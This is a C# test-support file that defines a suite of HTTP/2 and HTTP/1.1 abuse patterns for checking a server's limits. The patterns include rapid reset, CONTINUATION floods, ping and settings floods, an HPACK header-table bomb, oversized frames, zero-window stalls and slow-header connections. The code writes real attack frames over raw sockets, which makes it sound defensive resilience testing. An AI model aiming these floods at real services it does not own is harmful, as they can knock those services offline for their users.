using System.Net.Sockets;
using System.Text;

namespace Vectron.PlacementDriver.Testing.Abuse;

/// <summary>
/// An HTTP abuse pattern for testing the server's limits. The attack runs until <paramref name="RunAsync"/> completes
/// or the server closes the connection.
/// </summary>
/// <param name="Name">The name shown in test output.</param>
/// <param name="ListenerKind">The listener that the attack targets: grpc or http.</param>
/// <param name="RunAsync">Runs the attack once. It may be cancelled at any time.</param>
public sealed record Attack(string Name, string ListenerKind, Func<Uri, CancellationToken, Task> RunAsync)
{
    private const byte EndStreamFlag = 0x1;
    private const byte EndHeadersFlag = 0x4;

    private static readonly byte[] RequestHeaders = RawHttp2Connection.EncodeCallHeaders("ListWorkers");

    /// <summary>All attacks.</summary>
    public static IReadOnlyList<Attack> All { get; } =
    [
        CreateFrameAttack("rapid reset", 20_000, (connection, i) =>
        {
            connection.WriteFrame(FrameType.Headers, EndHeadersFlag, GetStreamId(i), RequestHeaders);
            connection.WriteFrame(FrameType.ResetStream, 0, GetStreamId(i), [0, 0, 0, 8]);
        }),
        CreateFrameAttack("reset by the server", 20_000, (connection, i) =>
        {
            connection.WriteFrame(FrameType.Headers, EndHeadersFlag, GetStreamId(i), RequestHeaders);
            connection.WriteFrame(FrameType.WindowUpdate, 0, GetStreamId(i), [0, 0, 0, 0]);
        }),
        CreateFrameAttack("continuation flood", 50_000, (connection, i) => connection.WriteFrame(
            i == 0 ? FrameType.Headers : FrameType.Continuation, 0, 1, i == 0 ? RequestHeaders : RawHttp2Connection.EncodeField($"x-{i}", "y"))),
        CreateFrameAttack("empty continuations", 100_000, (connection, i) => connection.WriteFrame(
            i == 0 ? FrameType.Headers : FrameType.Continuation, 0, 1, i == 0 ? RequestHeaders : [])),
        CreateFrameAttack("ping flood", 200_000, (connection, i) => connection.WriteFrame(FrameType.Ping, 0, 0, BitConverter.GetBytes((long)i))),
        CreateFrameAttack("settings flood", 100_000, (connection, i) => connection.WriteFrame(
            FrameType.Settings, 0, 0, [0, 4, 0, 0, 0xff, (byte)i, 0, 1, 0, 0, 0x10, (byte)i])),
        CreateFrameAttack("priority flood", 200_000, (connection, i) => connection.WriteFrame(FrameType.Priority, 0, GetStreamId(i), [0, 0, 0, 0, 16])),
        CreateFrameAttack("window updates", 200_000, (connection, _) => connection.WriteFrame(FrameType.WindowUpdate, 0, 0, [0, 0, 0, 1])),
        CreateFrameAttack("empty data", 200_000, (connection, i) =>
        {
            if (i == 0)
            {
                connection.WriteFrame(FrameType.Headers, EndHeadersFlag, 1, RequestHeaders);
            }

            connection.WriteFrame(FrameType.Data, 0, 1, []);
        }),
        CreateFrameAttack("large headers", 100, (connection, i) => connection.WriteFrame(
            i == 0 ? FrameType.Headers : FrameType.Continuation, 0, 1, RawHttp2Connection.EncodeField($"x-{i}", new string('y', 16_000)))),
        CreateFrameAttack("header table bomb", 2_000, (connection, i) => connection.WriteFrame(
            FrameType.Headers,
            EndHeadersFlag | EndStreamFlag,
            GetStreamId(i),
            [.. i == 0 ? RawHttp2Connection.EncodeIndexedField("x", new string('y', 3_900)) : [], .. Enumerable.Repeat((byte)0xbe, 10_000)])),
        CreateFrameAttack("frame larger than allowed", 1, (connection, _) => connection.WriteFrame(
            FrameType.Headers, EndHeadersFlag, 1, new byte[1 << 20], declaredLength: (1 << 24) - 1)),
        CreateFrameAttack("message larger than allowed", 2_000, (connection, i) =>
        {
            if (i == 0)
            {
                connection.WriteFrame(FrameType.Headers, EndHeadersFlag, 1, RequestHeaders);
                connection.WriteFrame(FrameType.Data, 0, 1, [0, 0x7f, 0xff, 0xff, 0xff]);
            }

            connection.WriteFrame(FrameType.Data, 0, 1, new byte[16_000]);
        }),
        new("unread responses", "grpc", async (server, cancellationToken) =>
        {
            // Set SETTINGS_INITIAL_WINDOW_SIZE to 0, so that the server cannot send any response data.
            await using var connection = await RawHttp2Connection.ConnectAsync(server, cancellationToken, 0, 4, 0, 0, 0, 0).ConfigureAwait(false);
            for (var i = 0; i < 10_000; i++)
            {
                connection.WriteFrame(FrameType.Headers, EndHeadersFlag, GetStreamId(i), RequestHeaders);
                connection.WriteFrame(FrameType.Data, EndStreamFlag, GetStreamId(i), [0, 0, 0, 0, 0]);
                await connection.FlushIfFullAsync(cancellationToken).ConfigureAwait(false);
            }

            await connection.FlushAsync(cancellationToken).ConfigureAwait(false);
            await Task.Delay(Timeout.Infinite, cancellationToken).ConfigureAwait(false);
        }),
        CreateSlowClientAttack("slow headers", "grpc", async (server, cancellationToken) =>
        {
            var connection = await RawHttp2Connection.ConnectAsync(server, cancellationToken).ConfigureAwait(false);
            connection.WriteFrame(FrameType.Headers, 0, 1, RequestHeaders);
            await connection.FlushAsync(cancellationToken).ConfigureAwait(false);
            return connection;
        }),
        CreateSlowClientAttack("slow HTTP/1.1 headers", "http", async (server, cancellationToken) =>
        {
            var stream = await ConnectAsync(server, cancellationToken).ConfigureAwait(false);
            await stream.WriteAsync(Encoding.ASCII.GetBytes("GET /readyz HTTP/1.1\r\nHost: localhost\r\nX-Slow: "), cancellationToken).ConfigureAwait(false);
            return stream;
        }),
        new("large HTTP/1.1 headers", "http", async (server, cancellationToken) =>
        {
            await using var stream = await ConnectAsync(server, cancellationToken).ConfigureAwait(false);
            await stream.WriteAsync(Encoding.ASCII.GetBytes("GET /readyz HTTP/1.1\r\nHost: localhost\r\n"), cancellationToken).ConfigureAwait(false);
            for (var i = 0; i < 1_000; i++)
            {
                await stream.WriteAsync(Encoding.ASCII.GetBytes($"X-{i}: {new string('y', 8_000)}\r\n"), cancellationToken).ConfigureAwait(false);
            }
        }),
    ];

    /// <summary>
    /// Runs the attack once, for at most <paramref name="timeLimit"/>. It is not an error if the server closes the
    /// connection.
    /// </summary>
    public async Task RunWithTimeLimitAsync(Uri server, TimeSpan timeLimit)
    {
        using var timeout = new CancellationTokenSource(timeLimit);
        try
        {
            await RunAsync(server, timeout.Token).ConfigureAwait(false);
        }
        catch (Exception exception) when (exception is IOException or SocketException or OperationCanceledException)
        {
            // The server closed the connection, or the time ran out.
        }
    }

    /// <inheritdoc/>
    public override string ToString() => Name;

    private static int GetStreamId(int i) => (2 * i) + 1;

    private static Attack CreateFrameAttack(string name, int iterationCount, Action<RawHttp2Connection, int> writeFrames) => new(name, "grpc", async (server, cancellationToken) =>
    {
        await using var connection = await RawHttp2Connection.ConnectAsync(server, cancellationToken).ConfigureAwait(false);
        for (var i = 0; i < iterationCount; i++)
        {
            writeFrames(connection, i);
            await connection.FlushIfFullAsync(cancellationToken).ConfigureAwait(false);
        }

        await connection.FlushAsync(cancellationToken).ConfigureAwait(false);
    });

    private static Attack CreateSlowClientAttack(string name, string listenerKind, Func<Uri, CancellationToken, Task<IAsyncDisposable>> openConnection) =>
        new(name, listenerKind, async (server, cancellationToken) =>
        {
            var connections = new List<IAsyncDisposable>();
            try
            {
                for (var i = 0; i < 200; i++)
                {
                    connections.Add(await openConnection(server, cancellationToken).ConfigureAwait(false));
                }

                await Task.Delay(Timeout.Infinite, cancellationToken).ConfigureAwait(false);
            }
            finally
            {
                foreach (var connection in connections)
                {
                    await connection.DisposeAsync().ConfigureAwait(false);
                }
            }
        });

    private static async Task<NetworkStream> ConnectAsync(Uri server, CancellationToken cancellationToken)
    {
        var socket = new Socket(SocketType.Stream, ProtocolType.Tcp) { NoDelay = true };
        await socket.ConnectAsync(server.Host, server.Port, cancellationToken).ConfigureAwait(false);
        return new NetworkStream(socket, ownsSocket: true);
    }
}
